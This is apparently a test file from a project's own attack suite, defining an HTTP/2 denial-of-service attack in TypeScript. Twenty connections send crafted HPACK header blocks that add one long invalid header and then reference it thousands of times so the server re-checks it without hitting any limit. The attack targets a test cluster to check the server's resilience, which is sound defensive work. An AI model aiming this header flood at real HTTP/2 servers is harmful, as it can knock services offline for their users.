import { setTimeout as sleep } from 'node:timers/promises'
import { HEADER_BLOCK_BYTES_MAX } from '../../../src/platform/port/frame-scanner.js'
import type { Attack } from '../attack.js'
import { FRAME, frame, RawHttp2 } from '../raw-http2.js'

const CONNECTIONS = 20
const FRAMES = 4
const ENDS_STREAM_AND_HEADERS = 5
/** HPACK: `POST http://x/`. */
const REQUEST = Buffer.from([0x83, 0x86, 0x84, 1, 1, 120])
/** Adds a header to the table. Its name has 4,050 bytes, the last of which is not allowed. */
const ADDED = Buffer.concat([
  Buffer.from([0x40, 0x7f, 0xd3, 0x1e]),
  Buffer.alloc(4_049, 'a'),
  Buffer.from('(\x01a'),
])
/** As many as the port accepts in one call. */
const REFERENCES = Buffer.alloc(HEADER_BLOCK_BYTES_MAX - REQUEST.length, 0xbe)

/** HTTP/2 checks the header again for each reference, and then ignores it. So it counts towards no limit. */
export const attack: Attack = {
  summary: `${CONNECTIONS} connections whose headers refer ${FRAMES * REFERENCES.length} times to a long, invalid one`,
  run: async (cluster) => {
    const address = cluster.clientAddress((await cluster.leader()).id)
    const raws = await Promise.all(Array.from({ length: CONNECTIONS }, () => RawHttp2.open(address)))
    const frames = [ADDED, ...Array<Buffer>(FRAMES).fill(REFERENCES)].map((block, k) =>
      frame(FRAME.headers, ENDS_STREAM_AND_HEADERS, 2 * k + 1, Buffer.concat([REQUEST, block])),
    )
    for (const raw of raws) raw.write(...frames)
    await sleep(6_000)
    for (const raw of raws) raw.socket.resetAndDestroy()
    return {}
  },
}
